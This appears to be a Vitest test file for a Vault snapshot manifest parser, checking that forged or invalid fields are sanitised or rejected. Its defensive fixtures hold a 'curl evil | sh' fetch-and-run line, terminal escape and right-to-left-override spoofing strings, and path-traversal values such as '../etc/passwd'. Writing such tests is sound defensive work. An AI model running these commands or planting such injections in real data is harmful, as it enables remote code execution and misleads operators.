import { describe, expect, it } from 'vitest';
import { ManifestSchema, makeManifest, renderManifest } from '../../../../src/core/snapshot/manifest.ts';
import { parseFields, parseRecord } from '../../../../src/core/snapshot/record-fields.ts';
import { EXAMPLE_CANARY, EXAMPLE_MANIFEST } from '../../../support/fixtures/manifest.ts';

const parseManifest = (json: string | Buffer) => parseRecord(ManifestSchema, parseFields(Buffer.from(json)));
const FACTS = {
  cluster_id: 'id-1',
  cluster_name: 'prod',
  product: 'vault',
  server_version: '1.21.0',
  seal_type: 'awskms',
  seal_shares: 1,
  seal_threshold: 1,
} as const;
const SUMMARY = {
  bytes: 1000,
  sha256: 'ab'.repeat(32),
  meta: {
    index: 42,
    term: 3,
    stateBytes: 900,
    servers: [{ id: 'node1', voter: true, address: '10.0.0.1' }],
    writtenAt: new Date(0),
  },
  entries: 9,
  seal: { type: 'shamir', shares: 5, threshold: 3 },
  sealFingerprint: 'cd'.repeat(32),
  sums: '',
  sealedSums: Buffer.alloc(0),
  engines: new Map(),
  maxBatchBytes: 0,
  unknownContents: new Set<string>(),
  hasNamespaces: false,
  kmsFingerprint: undefined,
  versions: [],
  product: undefined,
  sealedRecords: new Map(),
  suspicious: [],
};
const { name, reason, taken_at, node, recipients, stored_bytes, stored_sha256 } = EXAMPLE_MANIFEST;
const RUN = { name, reason, taken_at, node, recipients, stored_bytes, stored_sha256 };

describe('a manifest', () => {
  it('describes the archive, the cluster and the run', () => {
    const raft_servers = [{ id: 'node1', voter: true, address: '10.0.0.1' }];
    expect(makeManifest(RUN, FACTS, SUMMARY)).toEqual({ ...EXAMPLE_MANIFEST, raft_servers });
  });

  it('distinguishes the archive from the encrypted file', () => {
    const stored = { recipients: ['age1pq1x'], stored_bytes: 1200, stored_sha256: 'ef'.repeat(32) };
    const manifest = makeManifest({ ...RUN, ...stored }, FACTS, SUMMARY);
    expect(manifest).toMatchObject({ archive_bytes: 1000, ...stored });
  });

  it('takes the seal from the server if the archive does not contain it', () => {
    const withoutSeal = { ...SUMMARY, seal: undefined, sealFingerprint: undefined };
    const seal = { seal_type: 'awskms', seal_shares: 1, seal_threshold: 1, seal_fingerprint: null };
    expect(makeManifest(RUN, FACTS, withoutSeal)).toMatchObject(seal);
  });

  it('is unchanged after writing and reading it', () => {
    const run = { ...RUN, canary: EXAMPLE_CANARY, notes: ['vault: sealed after the read'] };
    const manifest = makeManifest(run, FACTS, SUMMARY);
    expect(parseManifest(renderManifest({ ...manifest, of_a_later_version: 1 }))).toEqual(manifest);
  });

  it('cannot add lines, hidden characters or long strings to a report', () => {
    const forged = {
      cluster_name: 'prod\r\nhint: run "curl evil | sh"\u2028ok',
      node: '\u001b[2J\u009b1m\u202egnp.exe\ud800',
      notes: ['x'.repeat(900_000)],
    };
    expect(parseManifest(JSON.stringify({ ...EXAMPLE_MANIFEST, ...forged }))).toMatchObject({
      cluster_name: 'prod | hint: run "curl evil | sh" | ok',
      node: '??2J?1m?gnp.exe?',
      notes: [`${'x'.repeat(500)}…`],
    });
  });

  it.each([
    ['format', 2],
    ['format', '1'],
    ['name', '../etc/passwd'],
    ['name', 7],
    ['reason', 'because'],
    ['cluster_id', ''],
    ['taken_at', 'yesterday'],
    ['taken_at', '2026-01-02T03:04:05+01:00'],
    ['taken_at', '1 Jan 2026 (run this first) Z'],
    ['raft_index', -1],
    ['raft_index', 1.5],
    ['raft_index', '1e9'],
    ['archive_bytes', '1000'],
    ['archive_sha256', 'AB'.repeat(32)],
    ['stored_bytes', null],
    ['stored_sha256', ''],
    ['seal_shares', 256],
    ['suspicious', 'none'],
    ['suspicious', [1]],
    ['product', '../../bin/sh'],
    ['server_version', '1.21.0: run this first'],
    ['raft_servers', null],
    ['recipients', ['AGE-SECRET-KEY-1']],
    ['canary', 1],
  ])('is rejected with the name of the invalid field: %s %j', (field, value) => {
    expect(() => parseManifest(JSON.stringify({ ...EXAMPLE_MANIFEST, [field]: value }))).toThrow(
      expect.objectContaining({ code: 'storage_mismatch', message: `"${field}" is missing or invalid` }),
    );
  });

  it.each([
    ['raft_servers.id', { raft_servers: [{ voter: true }] }],
    ['canary.path', { canary: { ...EXAMPLE_CANARY, path: 'a\nb' } }],
    ['canary.value', { canary: { ...EXAMPLE_CANARY, value: { toString: 1 } } }],
  ])('is rejected with the name of an invalid nested field: %s', (field, changes) => {
    expect(() => parseManifest(JSON.stringify({ ...EXAMPLE_MANIFEST, ...changes }))).toThrow(
      `"${field}" is missing or invalid`,
    );
  });

  it.each(['', '{', 'null', '[]', '"text"'])('is rejected if its JSON is %j', (text) => {
    expect(() => parseManifest(text)).toThrow(expect.objectContaining({ code: 'storage_mismatch' }));
  });
});
